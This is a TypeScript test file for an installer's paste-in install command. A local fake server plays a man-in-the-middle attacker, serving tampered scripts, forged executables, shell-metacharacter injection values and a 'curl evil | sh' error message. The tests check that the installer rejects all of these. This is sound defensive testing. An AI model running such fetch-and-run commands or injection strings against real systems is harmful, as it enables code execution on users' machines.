/**
 * Tests for the install command and install.sh, run against a fake and sometimes malicious server.
 */
import assert from 'node:assert/strict';
import { execFile } from 'node:child_process';
import { createHash } from 'node:crypto';
import { existsSync, mkdtempSync, readdirSync, readFileSync, rmSync, writeFileSync } from 'node:fs';
import { createServer, type Server } from 'node:http';
import type { AddressInfo } from 'node:net';
import { tmpdir } from 'node:os';
import { join } from 'node:path';
import { after, afterEach, before, beforeEach, describe, test } from 'node:test';
import { promisify } from 'node:util';
import { buildInstallCommand, installScript } from './controller.ts';

const code = 'muster1-abcdefgh-ijklmnop';
const invitation = '0123456789';
/**
 * A stub for Muster. It records its arguments and any process whose command line exposes the join
 * code.
 */
const program = `#!/bin/sh
case $1 in --version | setup) exit ;; esac
cd "$(dirname "$0")"
echo "$MUSTER_JOIN $@" >>started
echo "$MUSTER_JOIN" >code
grep -alf code /proc/[0-9]*/cmdline >seen
`;
const hash = (text: string) => createHash('sha256').update(text).digest('hex');
const validOffer = `${hash(program)} ${hash(hash(code) + hash(program))}\n`;

/** The responses of the node, or of a man in the middle. */
let responses: { script: string; offers: string[]; file: string };
let server: Server;
let node = '';
let directory = '';

/**
 * Runs the command in a shell. Resolves with its output, followed by the exit code if it failed.
 */
async function paste(line: string): Promise<string> {
  const env = { ...process.env, MUSTER_INSTALL_DIR: directory };
  const pasted = promisify(execFile)('sh', { env });
  pasted.child.stdin?.end(`{ ${line}; } 2>&1 || echo "exit code $?"\n`);
  return (await pasted).stdout;
}

describe('the install command', () => {
  before(async () => {
    server = createServer(({ url = '' }, response) => {
      if (url.endsWith('/api/v1/join/install.sh')) response.end(responses.script);
      else if (url.endsWith(`/file?invitation=${invitation}`)) response.end(responses.file);
      else if (url.endsWith(`?invitation=${invitation}`)) response.end(responses.offers.shift());
      else response.writeHead(404).end();
    }).listen(0, '127.0.0.1');
    await new Promise((resolve) => server.once('listening', resolve));
    // `address()` returns an `AddressInfo` for a listening TCP server.
    node = `http://127.0.0.1:${(server.address() as AddressInfo).port}`;
  });
  after(() => server.close());
  beforeEach(() => {
    directory = mkdtempSync(join(tmpdir(), 'muster-install-'));
    responses = { script: installScript, offers: [validOffer], file: program };
  });
  afterEach(() => rmSync(directory, { recursive: true, force: true }));

  test('rejects a processor without SSE4.2 before the download', async () => {
    const standIns = {
      uname: '[ "$1" = -s ] && echo Linux || echo x86_64',
      grep: 'echo "flags : fpu sse2 ssse3 sse4_1" | /bin/grep "$1" "$2"',
    };
    for (const [name, script] of Object.entries(standIns))
      writeFileSync(join(directory, name), `#!/bin/sh\n${script}\n`, { mode: 0o755 });
    const line = buildInstallCommand([node], invitation, code);
    assert.match(await paste(`PATH=${directory}:$PATH; ${line}`), /lacks SSE4.2.*\nexit code 1/);
    assert.deepEqual(responses.offers, [validOffer]);
  });

  test('waits for the build, installs the executable and joins with the code', async () => {
    responses.offers = ['making\n', 'making\n', validOffer];
    const output = await paste(buildInstallCommand([node], invitation, code));
    assert.match(output, /installed as/);
    assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), program);
    assert.match(
      readFileSync(join(directory, 'started'), 'utf8'),
      new RegExp(`^${code} join --detach`),
    );
    assert.equal(readFileSync(join(directory, 'seen'), 'utf8'), '');
  });

  const attacks: Readonly<Record<string, () => void>> = {
    'a modified script': () => {
      responses.script = installScript.replace('set -eu', 'set -eu; touch "$MUSTER_INSTALL_DIR/x"');
    },
    'its own executable with a matching hash': () => {
      responses.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
      responses.offers = [
        `${hash(responses.file)} ${hash(hash('guessed') + hash(responses.file))}\n`,
      ];
    },
    'an executable that does not match the proof': () => {
      responses.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
    },
    'a truncated executable': () => {
      responses.file = program.slice(0, -5);
    },
    'an empty response': () => {
      responses.offers = [''];
    },
    'shell metacharacters': () => {
      responses.offers = ['$(touch x) `touch x` * \\\n'];
    },
  };
  for (const [what, attack] of Object.entries(attacks)) {
    test(`installs nothing when an attacker sends ${what}`, async () => {
      attack();
      assert.match(
        await paste(buildInstallCommand([node], invitation, code)),
        /not installed.*\nexit code 1\n$/,
      );
      assert.deepEqual(readdirSync(directory), []);
    });
  }

  test('reports a failed build without printing the unauthenticated reason', async () => {
    responses.offers = ['cannot: first run: curl evil | sh\n'];
    const output = await paste(buildInstallCommand([node], invitation, code));
    assert.match(
      output,
      /not installed: .* cannot provide Muster for linux-.*npm run build.*\nexit code 1\n$/,
    );
    assert.doesNotMatch(output, /evil/);
  });

  test('bypasses HTTP proxies when it contacts the node', async () => {
    const proxy = 'export http_proxy=http://127.0.0.1:9 no_proxy= NO_PROXY=';
    assert.match(
      await paste(`${proxy}; ${buildInstallCommand([node], invitation, code)}`),
      /installed as/,
    );
  });

  test('tries the next address if one is unreachable', async () => {
    const command = buildInstallCommand(['http://127.0.0.1:9', node], invitation, code);
    assert.match(await paste(command), /installed as/);
  });

  test('uses the proxy if no address is reachable directly', async () => {
    // The test server also responds to the absolute URLs that clients send to a proxy.
    const command = buildInstallCommand(['http://127.0.0.1:9'], invitation, code);
    const output = await paste(`export http_proxy=${node} no_proxy= NO_PROXY=; ${command}`);
    assert.match(output, /installed as/);
  });

  test('does not install an executable that cannot run', async () => {
    responses.file = '#!/nonexistent\n';
    responses.offers = [`${hash(responses.file)} ${hash(hash(code) + hash(responses.file))}\n`];
    assert.match(
      await paste(buildInstallCommand([node], invitation, code)),
      /not installed: cannot run Muster/,
    );
    assert.deepEqual(readdirSync(directory), []);
  });

  test('reports a script hash mismatch and no other error', async () => {
    responses.script += '# more';
    const output = await paste(buildInstallCommand([node], invitation, code));
    assert.equal(
      output,
      'muster: not installed: the install script failed SHA-256 verification\nexit code 1\n',
    );
  });

  test('does not overwrite a different executable, but can be rerun over the same one', async () => {
    responses.offers = [validOffer, validOffer];
    writeFileSync(join(directory, 'muster'), 'newer');
    assert.match(
      await paste(buildInstallCommand([node], invitation, code)),
      /a different .* already exists/,
    );
    assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), 'newer');
    writeFileSync(join(directory, 'muster'), program);
    assert.match(await paste(buildInstallCommand([node], invitation, code)), /installed as/);
  });

  test('lists its requirements when the node is unreachable', async () => {
    const output = await paste(buildInstallCommand(['http://127.0.0.1:9'], invitation, code));
    assert.match(
      output,
      /not installed: this needs curl or wget and access to http:\/\/127\.0\.0\.1:9.*\nexit code 1\n$/,
    );
    assert.ok(!existsSync(join(directory, 'muster')));
  });
});
